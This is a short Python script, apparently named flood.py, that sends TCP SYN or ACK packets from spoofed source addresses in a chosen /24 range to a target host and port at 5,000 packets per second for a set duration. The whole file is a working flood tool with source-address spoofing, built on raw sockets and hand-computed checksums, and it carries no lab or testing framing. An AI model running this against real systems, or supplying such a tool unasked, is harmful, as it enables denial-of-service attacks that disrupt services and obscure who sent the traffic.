"""Sends TCP packets from made-up client addresses, 5,000 a second, and prints the count and the duration.

usage: flood.py syn|ack SOURCE_PREFIX DESTINATION PORT SECONDS   (IPv4; SOURCE_PREFIX: its first three numbers, such as 10.50.7)
"""
import random
import socket
import struct
import sys
import time

RATE = 5000
SYN, ACK = 0x02, 0x10

kind, prefix, destination, port, seconds = sys.argv[1:]
flags = SYN if kind == "syn" else ACK
target = socket.inet_aton(destination)
chance = random.Random(5)


def checksum(data):
    total = sum(struct.unpack(f"!{len(data) // 2}H", data))
    total = (total & 0xFFFF) + (total >> 16)
    return ~(total + (total >> 16)) & 0xFFFF


def packet():
    source = socket.inet_aton(f"{prefix}.{chance.randrange(1, 255)}")
    tcp = struct.pack("!HHIIBBHHH", chance.randrange(1024, 65536), int(port), chance.randrange(1 << 32), 1, 5 << 4, flags, 1024, 0, 0)
    pseudo = source + target + struct.pack("!HH", socket.IPPROTO_TCP, len(tcp))
    tcp = tcp[:16] + struct.pack("!H", checksum(pseudo + tcp)) + tcp[18:]
    # The kernel fills in the header's checksum.
    return struct.pack("!BBHHHBBH", 0x45, 0, 20 + len(tcp), 0, 0, 64, socket.IPPROTO_TCP, 0) + source + target + tcp


start = time.monotonic()
sent = 0
with socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_RAW) as raw:
    while (passed := time.monotonic() - start) < float(seconds):
        while sent < passed * RATE:
            sent += 1
            try:
                raw.sendto(packet(), (destination, 0))
            except OSError:
                pass  # a packet that a busy kernel rejects counts as lost
        time.sleep(0.002)
print(sent, time.monotonic() - start)
